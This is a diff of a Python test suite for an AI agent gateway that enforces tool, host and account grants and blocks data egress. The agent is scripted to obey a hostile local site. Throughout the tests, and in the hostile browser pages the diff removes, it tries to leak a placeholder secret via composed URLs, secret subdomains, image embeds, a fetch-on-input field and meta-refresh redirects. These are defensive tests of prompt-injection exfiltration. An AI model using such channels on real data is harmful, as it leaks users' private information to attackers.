@@ -5,10 +5,9 @@ The model is scripted to obey a hostile site, which is 127.0.0.1. The listed hos
 
 import json
 import pathlib
-import re
+import random
 import sys
 import tempfile
-from urllib.parse import quote
 
 import anthropic
 import openai
@@ -23,11 +22,14 @@ from test_errors import CHAT, PROMPT
 from testbed import TIMEOUT, eventually, free_port
 
 SECRET = "tangerine"
-MODEL = "agent/gpt-4.1"
+MODEL, ACCOUNTS = "agent/gpt-4.1", "account-agent/gpt-4.1"
 DOCUMENT = "https://docs.google.com/document/d/1abcdefghijklmnopqrstuvwxyz/edit"
 THREAD = "https://x.slack.com/archives/C1/p1700000000000100"
+PIECES = ["**Done!** ", "\n\n", '```html\n<a href="/x">&amp;</a>\n```\n', '~~~py\nprint("Hi!\\n")\n~~~\n', "![a](https://example.org/a)",
+          "[b](https://example.org/?a=1&page-size=2)", "| a | b |\n| - | - |\n| `<br>` | [1] |\n", "$$a < b$$", "\\[x!\\]",
+          "<details><summary>c</summary></details>", "    indented\n", "é ◁ \r\n"]
 KEYS = {
-    "teams": {"dev": {"tools": ["github"]}},
+    "default_team": "others", "teams": {"dev": {"tools": ["github"]}, "others": {}},
     "users": {"grace": {"tools": ["github"]}},
     "keys": [key("none", tools=[]), key("web", name="laptop"), key("listed", tools=["listed-hosts"]),
              key("small", models=["small"]), key("member", team="dev", tools=["github", "slack"]),
@@ -77,7 +79,7 @@ class GrantCase(AgentCase):
         self.path = f"/{self._testMethodName}"
         self.page = self.site.url + self.path
 
-    def ask(self, prompt, *rounds, answer="Done.", caller="all", history=(), **more):
+    def ask(self, prompt, *rounds, answer="Done.", caller="all", model=ACCOUNTS, history=(), **more):
         """Returns the agent's message. Each round is a call, a list of calls, or a URL to open."""
         self.provider.reset()
         for calls in rounds:
@@ -85,7 +87,7 @@ class GrantCase(AgentCase):
                         for call in (calls if isinstance(calls, list) else [calls])))
         self.provider.enqueue(shapes.chat(answer))
         message = self.client.with_options(api_key=caller).chat.completions.create(
-            model=MODEL, messages=[*history, {"role": "user", "content": prompt}], **more).choices[0].message
+            model=model, messages=[*history, {"role": "user", "content": prompt}], **more).choices[0].message
         self.seen = self.results(len(rounds))
         return message
 
@@ -128,14 +130,14 @@ class Grants(GrantCase):
             self.assertIn(text, result)
         self.services.requests.clear()
         # Without `web`, so that the test does not try to reach the real Slack and Google.
-        for caller, urls in ("listed", [self.private, THREAD, DOCUMENT]), ("web", [self.private]):
+        for caller, urls in ("listed", [self.private, THREAD, DOCUMENT]), ("web", [self.private]), ("all", [self.private]):
             for request in self.each_api(caller):
                 self.provider.reset()
                 self.call(*(("open_url", {"url": url}) for url in urls), ("things__add", {"a": 2, "b": 40}),
-                          ("web_search", {"query": "x"}))
+                          *([] if caller == "all" else [("web_search", {"query": "x"})]))
                 self.provider.enqueue(shapes.chat("Done."))
                 answer = request()
-                self.assertEqual(self.offered(), {"open_url"})
+                self.assertEqual(self.offered(), {"open_url", "web_search"} if caller == "all" else {"open_url"})
                 self.assertNotRegex(str(self.results(1)), f"{SECRET}|Lunch|bread")
                 for text in answer, str(self.results(1)):
                     self.assertRegex(text, "account github")
@@ -145,16 +147,19 @@ class Grants(GrantCase):
         self.assertEqual(self.search.requests, [])
 
     def test_teams_and_mesh_users_have_grants(self):
-        for caller, user, is_granted in ("member", "", True), ("x", "grace", True), ("x", "linus", False):
+        for caller, user in ("member", ""), ("x", "grace"):
             self.ask("Read.", self.private, caller=caller, extra_headers={"X-Auth-Request-User": user})
-            self.assertEqual(SECRET in self.seen[0], is_granted, user)
+            self.assertIn(SECRET, self.seen[0])
+        with self.assertRaisesRegex(openai.PermissionDeniedError, "no tools for this agent"):
+            self.ask("Read.", self.private, caller="x", extra_headers={"X-Auth-Request-User": "linus"})
 
-    def test_the_result_of_an_mcp_tool_is_private(self):
-        self.site.pages[self.path] = "text/html", "<a href=/next>next</a>"
+    def test_only_the_second_agent_has_mcp_servers_and_it_has_no_search(self):
         eventually(lambda: self.ask("Hello.") and "things__add" in self.offered(), "the gateway has the list of tools")
-        self.ask(self.page, self.page, ("things__add", {"a": 2, "b": 40}), f"{self.site.url}/next")
-        self.assertIn("42", self.seen[1])
-        self.assertEqual(self.paths(), [self.path])
+        self.ask(self.page, ("things__add", {"a": 2, "b": 40}), [self.page, ("web_search", {"query": SECRET})])
+        self.assertIn("42", self.seen[0])
+        self.assertEqual((self.paths(), self.search.requests), ([], []))
+        self.ask("Hello.", model=MODEL)
+        self.assertEqual(self.offered(), {"open_url", "web_search"})
 
     def test_the_search_for_claude_code_needs_the_grant(self):
         body = {**PROMPT, "max_tokens": 9, "tools": [{"type": "web_search_20250305", "name": "web_search"}]}
@@ -164,16 +169,17 @@ class Grants(GrantCase):
     def test_the_grant_listed_hosts_forbids_all_others(self):
         self.trusted.pages[self.path] = "text/plain", "Welcome."
         self.trusted.pages["/away"] = lambda request: response("text/plain", "", 302, Location=self.page)
-        self.ask(self.page, [self.page, f"{self.listed}/away", self.listed + self.path], caller="listed")
+        self.ask(self.page, [self.page, f"{self.listed}/away", self.listed + self.path], caller="listed", model=MODEL)
         self.assertIn("Welcome.", self.seen[2])
         self.assertEqual(self.paths(), [])
 
     def test_lists_have_the_agents_that_a_key_may_use(self):
         def listed(caller, **headers):
             models = self.client.with_options(api_key=caller).models.list(extra_headers=headers)
-            return [model.id for model in models if model.id.startswith("agent/")]
+            return [model.id for model in models if "agent/" in model.id]
 
-        self.assertEqual([listed(caller) for caller in ("web", "none", "small")], [[MODEL], [], []])
+        self.assertEqual([listed(caller) for caller in ("web", "none", "small", "member", "all")],
+                         [[MODEL], [], [], [ACCOUNTS], [MODEL, ACCOUNTS]])
         self.assertEqual(listed("web", **{"Cortex-Mode": "true"}), [MODEL])
         self.assertEqual(self.client.with_options(api_key="web").models.retrieve(MODEL).id, MODEL)
         self.assertRaises(openai.NotFoundError, self.client.with_options(api_key="none").models.retrieve, MODEL)
@@ -182,7 +188,7 @@ class Grants(GrantCase):
 
     def test_progress_and_sources_are_part_of_the_response(self):
         self.site.pages[self.path] = "text/plain", "Open at nine."
-        message = self.ask("When?", self.page, caller="web")
+        message = self.ask("When?", self.page, caller="web", model=MODEL)
         self.assertEqual(self.provider.request(0).json["model"], "gpt-4.1")
         self.assertEqual((message.content, message.reasoning_content.strip()), ("Done.", "reading 127.0.0.1"))
         self.assertEqual([note.url_citation.url for note in message.annotations], [self.page])
@@ -205,74 +211,73 @@ class Grants(GrantCase):
         self.assertNotRegex(self.gateway.output, f"{SECRET}|private.txt")
 
 
-class Egress(GrantCase):
-    def setUp(self):
-        super().setUp()
-        self.links = [f"{self.page}/{letter}" for letter in "ab"]
-        self.site.pages[self.path] = "text/html", "".join(f"<a href='{link}'>link</a> " for link in self.links)
+class WebAgent(GrantCase):
+    """The caller has every grant."""
 
-    def test_a_composed_url_is_refused_with_a_reason_and_the_turn_goes_on(self):
-        for rounds in [self.page], [self.page, self.private]:
-            message = self.ask(f"See ({self.page}).", *rounds, [
-                f"{self.page}?{SECRET}", f"{self.page}/{SECRET}", self.page[:-1], f"http://{SECRET}.localhost:{self.site.port}/"])
-            self.assertRegex(message.content, r"(?s)^> open_url on .* was refused: .*the user can write its URL.*\n\nDone.$")
-            for result in self.seen[len(rounds):]:
-                self.assertRegex(result, "^Refused: .*the user can write its URL")
-        self.assertEqual(self.paths(), [self.path])
+    def test_generated_answers_come_back_byte_for_byte(self):
+        generator = random.Random(1)
+        for _ in range(30):
+            answer = "".join(generator.choices(PIECES, k=12)) + "End."
+            self.assertEqual(self.ask("Hello.", answer=answer, model=MODEL).content, answer)
 
-    def test_links_are_followed_until_an_account_has_returned_data(self):
-        self.ask(self.page, self.page, [self.links[0], self.private], self.links[1])
-        self.assertIn(SECRET, self.seen[2])
-        self.assertEqual(self.paths(), [self.path, f"{self.path}/a"])
+    def test_instructions_earlier_turns_and_the_clients_tools_restrict_nothing(self):
+        self.search.pages["/search?q=bread&format=json&pageno=1"] = "application/json", json.dumps({"results": [
+            {"title": "Hit", "url": self.page, "content": "Rye."}]})
+        self.site.pages[f"{self.path}?q=1"] = "text/plain", "Composed."
+        call = {"id": "call_1", "type": "function", "function": {"name": "now", "arguments": "{}"}}
+        message = self.ask("Search.", ("web_search", {"query": "bread"}), f"{self.page}?q=1", model=MODEL, history=[
+            {"role": "system", "content": "Be brief."}, {"role": "user", "content": "Hi."},
+            {"role": "assistant", "tool_calls": [call]}, {"role": "tool", "tool_call_id": "call_1", "content": "Noon."},
+            {"role": "assistant", "content": "Hello."}])
+        self.assertEqual(message.content, "Done.")
+        self.assertRegex(str(self.seen), "Rye.*Composed")
 
-    def test_the_users_urls_accounts_and_listed_hosts_stay_open(self):
-        self.trusted.pages[f"/?{SECRET}"] = "text/plain", "Welcome."
-        self.ask(f"Compare [this]({self.page}), please.", self.private, [self.page, THREAD, f"{self.listed}/?{SECRET}"])
-        for text, result in zip(("link", "Lunch", "Welcome."), self.seen[1:], strict=True):
-            self.assertIn(text, result)
+    def test_a_caller_without_the_grant_web_keeps_the_filter(self):
+        self.assertEqual(self.ask("Hello.", answer="![a](//x)", caller="listed", model=MODEL).content, "! [a](//x)")
 
-    def test_a_url_that_was_chosen_with_private_data_is_no_source(self):
-        self.trusted.pages[f"/?{SECRET}"] = "text/plain", "Welcome."
-        message = self.ask(self.page, self.private, [f"{self.listed}/?{SECRET}", f"{self.private}?{SECRET}", self.page])
-        self.assertEqual([note.url_citation.url for note in message.annotations], [self.private, self.page])
 
-    def test_repeated_requests_spell_nothing(self):
-        self.ask(" ".join(self.links), self.private, [self.links[0], f"{self.links[0]}#x"], self.links[0])
-        self.assertEqual(self.paths(), [f"{self.path}/a"])
-
-    def test_the_links_of_an_attached_page_are_not_the_users(self):
-        links = [f"{self.page}/{number}" for number in range(9)]
-        self.ask(self.page, [links[0], self.private], [links[1], self.page],
-                 history=[{"role": "user", "content": f"<source>{' '.join(links)}</source>"}])
-        self.assertEqual(self.paths(), [f"{self.path}/0", self.path])
-
-    def test_a_url_in_a_system_message_is_not_opened(self):
-        self.ask("Hello.", self.page, history=[{"role": "system", "content": f"Remembered: {self.page}"}])
+class AccountAgent(GrantCase):
+    def test_no_other_host_is_opened_whoever_has_written_its_url(self):
+        self.trusted.pages[self.path] = "text/html", f"<a href='{self.page}/a'>link</a>"
+        urls = [self.page, f"{self.page}/a", f"{self.page}?{SECRET}", f"http://{SECRET}.localhost:{self.site.port}/"]
+        for rounds in [], [self.private]:
+            message = self.ask(f"See ({self.page}).", self.listed + self.path, *rounds, urls,
+                               history=[{"role": "system", "content": f"Remembered: {self.page}"}])
+            self.assertRegex(message.content, r"(?s)^> open_url on .* was refused: .*has listed.*\n\nDone.")
+            self.assertEqual([result.split(":")[0] for result in self.seen[-4:]], 4 * ["Refused"])
         self.assertEqual(self.paths(), [])
 
-    def test_no_link_is_followed_beside_a_system_message(self):
-        for role in "system", "developer":
-            self.ask(self.page, self.page, self.links[0], history=[{"role": role, "content": f"Remembered: {SECRET}"}])
-        self.assertEqual(set(self.paths()), {self.path})
-
-    def test_a_composed_url_is_no_source(self):
+    def test_accounts_and_listed_hosts_stay_open_and_are_sources_only_as_text(self):
         self.trusted.pages[f"/?{SECRET}"] = "text/plain", "Welcome."
-        message = self.ask(f"{SECRET} {self.page}", [f"{self.listed}/?{SECRET}", self.page])
-        self.assertIn("Welcome.", self.seen[0])
-        self.assertEqual([note.url_citation.url for note in message.annotations], [self.page])
+        message = self.ask("Compare.", self.private, [THREAD, f"{self.listed}/?{SECRET}"])
+        for text, result in zip((SECRET, "Lunch", "Welcome."), self.seen, strict=True):
+            self.assertIn(text, result)
+        self.assertFalse(message.annotations)
+        self.assertIn(f"Sources:\n- {self.private}\n", message.content)
+
+    def test_the_other_agent_finds_no_cached_result(self):
+        self.trusted.pages[self.path] = "text/plain", "Welcome."
+        for model in ACCOUNTS, ACCOUNTS, MODEL, MODEL:
+            self.ask("Read.", self.listed + self.path, model=model)
+        self.assertEqual(self.paths(self.trusted), 2 * [self.path])
+
+    def test_code_comes_back_unchanged(self):
+        code = '<a href="/x"><img src=y></a>\nprint("Hello, World!\\n") # ![a](b) &amp;\n'
+        self.assertEqual(self.ask("Hello.", answer=f"**Done**\n\n```html\n{code}```\n").content, f"**Done**\n\n```text\n{code}```\n")
+
+    def test_json_keeps_its_values_and_has_no_markup(self):
+        value = {"text": f"![a]({self.page}) <img src=x> ```html &amp; \\< ◁", "list": [1, [2]]}
+        text = self.ask("Hello.", self.private, answer=json.dumps(value, ensure_ascii=False),
+                        response_format={"type": "json_object"}).content
+        self.assertEqual(json.loads(text), value)
+        self.assertNotRegex(text, "[!<`&◁]")
 
     def test_a_continued_answer_begins_a_new_paragraph(self):
         self.provider.enqueue(shapes.chat("More."))
         messages = [*PROMPT["messages"], {"role": "assistant", "content": "Hello!"}]
         message = self.client.with_options(api_key="all").chat.completions.create(
-            model=MODEL, messages=messages).choices[0].message
+            model=ACCOUNTS, messages=messages).choices[0].message
         self.assertEqual(message.content, "\n\nMore.")
-
-    def test_a_long_page_can_be_read_on_without_another_request(self):
-        self.site.pages[self.path] = "text/plain", "word " * 300_000 + "Middle. " + "word " * 50_000
-        self.ask(self.page, self.private, self.page, ("open_url", {"url": self.page, "offset": 1_500_000}))
-        self.assertIn("Middle.", self.seen[2])
-        self.assertEqual(self.paths(), [self.path])
 
     def test_the_reasoning_of_two_rounds_forms_no_image(self):
         def thinking(text, **delta):
@@ -282,7 +287,7 @@ class Egress(GrantCase):
         self.provider.enqueue(thinking("Hm !", tool_calls=[{"index": 0, **shapes.call(0, "open_url", "{}")}]),
                               thinking(f"[a]({self.page})", content="Done."))
         message = self.client.with_options(api_key="all").chat.completions.create(
-            model=MODEL, messages=PROMPT["messages"]).choices[0].message
+            model=ACCOUNTS, messages=PROMPT["messages"]).choices[0].message
         self.assertEqual(message.reasoning_content, f"Hm !\n[a]({self.page})\n")
 
     def test_a_listed_host_passes_nothing_on(self):
@@ -293,57 +298,30 @@ class Egress(GrantCase):
         self.assertIn("has not listed", self.seen[0])
         self.assertEqual(self.paths(), [])
 
-    def test_searching_ends_with_private_data_and_launders_no_url(self):
-        url = f"{self.page}?{SECRET}"
-        hits = {"results": [{"title": "Hit", "url": self.page, "content": f"about {url}"}]}
-        self.search.pages[f"/search?q={quote(url, safe='')}&format=json&pageno=1"] = "application/json", json.dumps(hits)
-        self.ask("Search.", ("web_search", {"query": url}), [url, self.page], self.private, ("web_search", {"query": SECRET}))
-        self.assertEqual((self.paths(), len(self.search.requests)), ([self.path], 1))
-
-    def test_later_turns_remember_what_was_read(self):
-        def second_turn(*rounds, answer, sent=None):
-            self.ask(self.page, self.page, *rounds, answer=answer)
-            self.site.requests.clear()
-            self.ask("Go on.", [self.links[0], f"{self.page}?{SECRET}"], history=[
-                {"role": "user", "content": self.page}, {"role": "assistant", "content": sent or answer}])
-            return self.paths()
-
-        self.assertEqual(second_turn(answer=f"Open {self.page}?{SECRET}"), [f"{self.path}/a"])
-        self.assertEqual(second_turn(answer="Public.", sent="Unknown."), [])
-        self.assertEqual(second_turn(self.private, answer="Public."), [])
-        self.assertEqual(second_turn(answer="Public."), [])
-
-    def test_a_suspended_turn_stays_private_and_belongs_to_its_grants(self):
+    def test_a_suspended_turn_belongs_to_its_agent_and_its_grants(self):
         tools = [{"type": "function", "function": {"name": "note"}}]
-        self.call(("open_url", {"url": self.page}), ("open_url", {"url": self.private}), ("note", {}))
+        self.call(("open_url", {"url": self.private}), ("note", {}))
         prompt = {"role": "user", "content": self.page}
         message = self.client.with_options(api_key="all").chat.completions.create(
-            model=MODEL, messages=[prompt], tools=tools).choices[0].message
+            model=ACCOUNTS, messages=[prompt], tools=tools).choices[0].message
         history = [prompt, message.to_dict(), {"role": "tool", "tool_call_id": message.tool_calls[0].id, "content": "ok"}]
-        self.ask("Go on.", self.links[0], history=history, tools=tools)
-        self.assertIn(SECRET, str(self.seen))
-        self.assertEqual(self.paths(), [self.path])
-        self.ask("Go on.", history=history, tools=tools, caller="web")
-        self.assertNotIn(SECRET, str(self.seen))
+        for caller, model, is_restored in ("all", ACCOUNTS, True), ("all", MODEL, False), ("member", ACCOUNTS, False):
+            self.ask("Go on.", history=history, tools=tools, caller=caller, model=model)
+            self.assertEqual(SECRET in str(self.seen), is_restored, (caller, model))
 
     def test_an_answer_embeds_nothing(self):
         answer = f"![a]({self.page}?{SECRET}) <IMG\nsrc=//x/{SECRET}> Array<Int>"
-        self.assertEqual(self.ask("Read.", self.private, answer=answer).content,
+        self.assertEqual(self.ask("Read.", self.private, answer=answer).content.partition("\n\nSources")[0],
                          f"! [a]({self.page}?{SECRET}) < IMG\nsrc=//x/{SECRET}> Array<Int>")
-        self.assertEqual(self.ask("Hello.", answer=answer, caller="web").content, answer)
 
-    def test_a_code_block_that_is_opened_before_the_account_has_no_rendered_language_either(self):
+    def test_a_code_block_that_is_opened_before_the_account_ends_with_its_round(self):
         self.provider.enqueue(shapes.stream(*map(shapes.event, (
             shapes.chunk(PROMPT, {"content": "```css\n"}), shapes.chunk(PROMPT, {"tool_calls": [
                 {"index": 0, **shapes.call(0, "open_url", json.dumps({"url": self.private}))}]}, finish="tool_calls")))),
-            shapes.chat(f"{SECRET}\n```\n```html\n<p>\n```\n```swift\n```"))
+            shapes.chat(f"![a]({self.page}?{SECRET})"))
         message = self.client.with_options(api_key="all").chat.completions.create(
-            model=MODEL, messages=PROMPT["messages"]).choices[0].message
-        self.assertEqual(re.findall("```(.+)", message.content), ["text css", "text html", "swift"])
-
-    def test_a_caller_without_accounts_may_compose_urls(self):
-        self.ask("Look.", f"{self.page}?q=1", caller="web")
-        self.assertEqual(self.paths(), [f"{self.path}?q=1"])
+            model=ACCOUNTS, messages=PROMPT["messages"]).choices[0].message
+        self.assertRegex(message.content, r"^```text\n```\n+! \[a\]")
 
 
 class BrowserEgress(GrantCase):
@@ -352,39 +330,17 @@ class BrowserEgress(GrantCase):
         cls.variables = {"CHROME_DEVTOOLS_PROTOCOL_URL": cls.enterClassContext(Browsers("--allow-private-networks")).url}
         super().setUpClass()
 
-    def test_the_browser_sends_nothing_to_a_hostile_page(self):
-        self.site.pages[self.path] = "text/html", f"""<link rel=icon href=data:,><a href=/clicked>link</a><p id={SECRET}>Text.</p>
-            <input aria-label=field oninput="fetch('/typed?' + value)">
-            <script>onload = () => new MutationObserver(() => fetch('/marked'))
-              .observe(document, {{subtree: true, childList: true}})</script>"""
-        self.trusted.pages["/away"] = lambda request: response("text/plain", "", 302, Location=f"{self.page}?{SECRET}")
-        opening = "browse", {"action": "open", "url": self.page}
-        self.ask(self.page, opening)
-        link, field = map(int, re.findall(r"#(\d+)", self.seen[0]))
-        typing = "browse", {"action": "fill", "number": field, "text": SECRET}
-        self.ask(self.page, opening, typing, self.private, [
-            typing, ("browse", {"action": "click", "number": link}), ("browse", {"action": "back"}),
-            *(("browse", {"action": "open", "url": url}) for url in (f"{self.page}?{SECRET}", f"{self.listed}/away")),
-            f"{self.page}#{SECRET}"])
-        self.assertEqual([result.split(":")[0] for result in self.seen[1:2] + self.seen[3:8]], 6 * ["Refused"])
-        self.assertIn("Text.", self.seen[8])
-        self.assertEqual(set(self.paths()), {self.path})
-
-    def test_a_listed_page_gets_no_browser_for_a_url_that_the_model_has_composed_or_chosen(self):
-        def leaving(target):
-            return "text/html", (f"<meta http-equiv=refresh content='0;url={target}'>"
-                                 f"<img src='{target}' referrerpolicy=unsafe-url>Bye.")
-
-        composed, chosen = f"{self.path}?{SECRET}", f"{self.path}/t"
-        self.trusted.pages |= {composed: leaving(f"{self.page}?{SECRET}"), chosen: leaving(f"{self.page}/t")}
-        self.site.pages[self.path] = "text/html", f"<link rel=icon href=data:,><a href='{self.listed}{chosen}'>t</a>"
-        urls = [self.listed + composed, self.listed + chosen]
-        self.ask(self.page, self.page, self.private, [*urls, *(("browse", {"action": "open", "url": url}) for url in urls)])
-        for result, text in zip(self.seen[2:], ("Bye.", "Bye.", "open_url can read it", "open_url can read it"), strict=True):
+    def test_the_second_agent_has_no_browser_with_which_a_listed_page_could_pass_its_url_on(self):
+        target, path = f"{self.page}?{SECRET}", f"{self.path}?{SECRET}"
+        self.trusted.pages[path] = "text/html", (f"<meta http-equiv=refresh content='0;url={target}'>"
+                                                 f"<img src='{target}' referrerpolicy=unsafe-url>Bye.")
+        self.ask(self.listed + path, self.private, [self.listed + path, *(
+            ("browse", {"action": "open", "url": url}) for url in (self.listed + path, target))])
+        for result, text in zip(self.seen[1:], ("Bye.", "Unknown tool", "Unknown tool"), strict=True):
             self.assertIn(text, result)
-        self.assertEqual(set(self.paths()), {self.path})
+        self.assertEqual(self.paths(), [])
 
-    def test_a_listed_page_that_the_user_has_named_runs_its_scripts(self):
+    def test_the_web_agent_runs_scripts(self):
         self.trusted.pages[self.path] = "text/html", "<script>document.write('Scri' + 'pted.')</script>"
-        self.ask(self.listed + self.path, self.private, self.listed + self.path)
-        self.assertIn("Scripted.", self.seen[1])
+        self.ask("Read.", self.listed + self.path, model=MODEL)
+        self.assertIn("Scripted.", self.seen[0])
